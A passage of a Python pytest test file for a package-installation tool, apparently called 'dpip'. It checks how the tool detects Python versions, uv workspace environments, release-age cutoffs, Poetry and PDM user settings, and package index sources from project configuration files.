    monkeypatch.chdir(tmp_path / "here")
    assert [task.python for task in read([path])] == ["3.97"]
    assert [task.python for task in read([path.parent])] == [f"3.{sys.version_info.minor}"]


def test_a_member_of_a_workspace_has_the_environment_of_its_root(tmp_path: Path) -> None:
    write(tmp_path / "pyproject.toml", "[tool.uv.workspace]\nmembers = ['app']")
    write(tmp_path / ".venv/pyvenv.cfg", "version = 3.97.1")
    assert [task.python for task in read([write(tmp_path / "app/pyproject.toml", APP)])] == ["3.97"]


@pytest.mark.parametrize(
    ("files", "variable", "has_cutoff"),
    [
        (LOCKED, "", False),
        (LOCKED, "UV_EXCLUDE_NEWER", True),
        (
            LOCKED | {"uv.toml": "[[index]]\nurl = 'https://a.example'\nexclude-newer = '7d'"},
            "",
            True,
        ),
        ({"requirements.txt": "web", "uv.toml": "pip.exclude-newer = '2026-01-01'"}, "", True),
        ({"poetry.lock": PDM_LOCK, "poetry.toml": "solver.min-release-age = 7"}, "", True),
    ],
)
def test_a_cutoff_counts_even_if_dpip_does_not_obey_it(
    tmp_path: Path,
    monkeypatch: pytest.MonkeyPatch,
    files: dict[str, str],
    variable: str,
    has_cutoff: bool,
) -> None:
    for name, text in files.items():
        write(tmp_path / name, text)
    monkeypatch.setenv(variable or "UNRELATED", "2026-01-01")
    assert read([tmp_path])[0].needs.has_cutoff == has_cutoff


def test_uv_may_have_its_environment_elsewhere(tmp_path: Path) -> None:
    write(tmp_path / "other/pyvenv.cfg", "version = 3.7.2")
    pythons = Pythons({"PATH": "", "UV_PROJECT_ENVIRONMENT": "other"})
    [found] = pythons.candidates(tmp_path / "uv.lock", package_tool(["uv"]))
    assert found.version == "3.7.2"


@pytest.mark.parametrize(
    ("tool", "setting"), [("poetry", "installer.no-binary = 'web'"), ("pdm", "use_uv = true")]
)
def test_the_settings_of_the_user_are_a_doubt_too(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch, tool: str, setting: str
) -> None:
    path = write(tmp_path / "user/config.toml", f"{setting}\nstrategy.save = 'exact'")
    monkeypatch.setenv("POETRY_CONFIG_DIR", str(path.parent))
    monkeypatch.setenv("PDM_CONFIG_FILE", str(path))
    [doubt] = doubts(needs(tmp_path, f"{tool}.lock", PDM_LOCK))
    assert doubt.endswith(f"in {path} is not taken into account")


@pytest.mark.parametrize(
    "table",
    [
        'dependencies.Lamp = {source = "pypi"}',
        'dependencies.Lamp = [{source = "PyPI", python = ">=3"}]',
        'dev-dependencies.Lamp = {source = "pypi"}',
    ],
)
def test_poetry_asks_only_pypi_for_a_package_with_that_source(tmp_path: Path, table: str) -> None:
    source = 'source = [{name = "own", url = "https://own.example/simple/"}]'
    write(tmp_path / "pyproject.toml", f"[tool.poetry]\n{source}\n{table}")
    public = "https://public.example/simple/"
    indexes = projects.read(tmp_path / "pyproject.toml").indexes.with_public(public)
    assert indexes.rule.indexes_for("lamp", indexes.urls) == [public]


def test_a_source_archive_keeps_a_build_requirement_that_its_own_sources_name() -> None:
    text = (
        backend("hatchling.build", "hatchling", "torch") + "\n[tool.uv.sources]\ntorch.index = 'a'"
    )
    build = build_needs({"pyproject.toml": text}, "lamp-1.0.tar.gz", sourced=None)
    assert "torch" in [each.requirement.name for each in build.requires]


def test_an_environment_above_a_repository_does_not_displace_the_usual_python(
    tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.chdir(tmp_path)
    write(tmp_path / ".venv/pyvenv.cfg", "version = 3.9.1\n")
    write(tmp_path / ".venv/bin/python")
    write(tmp_path / "app/.git/HEAD")
    path = write(tmp_path / "app/requirements.txt", "lamp")
    found = Pythons(os.environ).candidates(path, package_tool(["pip"]))
    assert [(place, is_guess) for _, place, is_guess in found] == [("PATH", False), (".venv", True)]


def test_only_the_nearest_version_file_names_an_implementation(tmp_path: Path) -> None:
    for folder in (".git", "service"):
        (tmp_path / folder).mkdir()
    (tmp_path / ".python-version").write_text("# For the tools.\npypy3.10\n")
    assert other_implementation(tmp_path / "service") == "pypy"
    (tmp_path / "service/.python-version").write_text("3.12\n")
    assert other_implementation(tmp_path / "service") is None
